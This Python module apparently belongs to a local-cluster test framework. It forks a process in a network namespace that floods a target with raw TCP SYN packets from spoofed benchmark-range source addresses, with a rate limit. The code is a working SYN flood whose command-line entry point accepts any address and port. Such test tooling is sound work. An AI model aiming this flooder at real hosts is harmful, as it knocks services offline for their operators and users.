"""Sends a TCP SYN flood in a local cluster, from source addresses that never respond.

It runs as a separate process in the sender's network namespace. The sources are in 198.18.0.0/15,
which is reserved for benchmarks (RFC 2544), and to which a local cluster has no route.
"""

import argparse
import socket
import struct
import time
from collections.abc import Iterator
from contextlib import contextmanager, suppress
from itertools import count
from typing import Final

from cilia.cli.localcluster.layout import netns_path
from cilia.cli.localcluster.machine import Machine
from laboratory.programs.forked import fork

FIRST_SOURCE, SOURCES = 0xC612_0000, 1 << 17
PACKET: Final = struct.Struct("!BBHIBBHIIHHIIHHHH")
SYN_WORD, WINDOW = 0x5002, 8192
BURST: Final = 64


@contextmanager
def syn_flooding(sender: Machine, address: str, port: int, *, per_second: int) -> Iterator[None]:
    """Send SYNs to an IPv4 address during the block. Each one begins another connection."""
    process = fork(__name__, [address, str(port), str(per_second)], network=netns_path(sender.network))
    try:
        yield
    finally:
        process.kill()
        process.wait(10)


def build_syn(number: int, destination: int, port: int) -> bytes:
    """Return the flood's packet with this number. The kernel completes the IP header."""
    source, source_port = FIRST_SOURCE + number % SOURCES, 1024 + number // SOURCES % 60_000
    words = source + destination + socket.IPPROTO_TCP + 20 + source_port + port + SYN_WORD + WINDOW
    header = (0x45, 0, PACKET.size, 0, 64, socket.IPPROTO_TCP, 0, source, destination)
    return PACKET.pack(*header, source_port, port, 0, 0, SYN_WORD, WINDOW, -words % 0xFFFF, 0)


def main() -> None:
    """Entry point of the process, which sends until it is killed."""
    parser = argparse.ArgumentParser(description="Flood an address with TCP SYNs.")
    parser.add_argument("address")
    parser.add_argument("port", type=int)
    parser.add_argument("per_second", type=int)
    arguments = parser.parse_args()
    destination, began = int.from_bytes(socket.inet_aton(arguments.address)), time.monotonic()
    with socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_RAW) as raw:
        for number in count():
            with suppress(OSError):  # a full buffer
                raw.sendto(build_syn(number, destination, arguments.port), (arguments.address, 0))
            if number % BURST == 0:
                time.sleep(max(0.0, began + number / arguments.per_second - time.monotonic()))
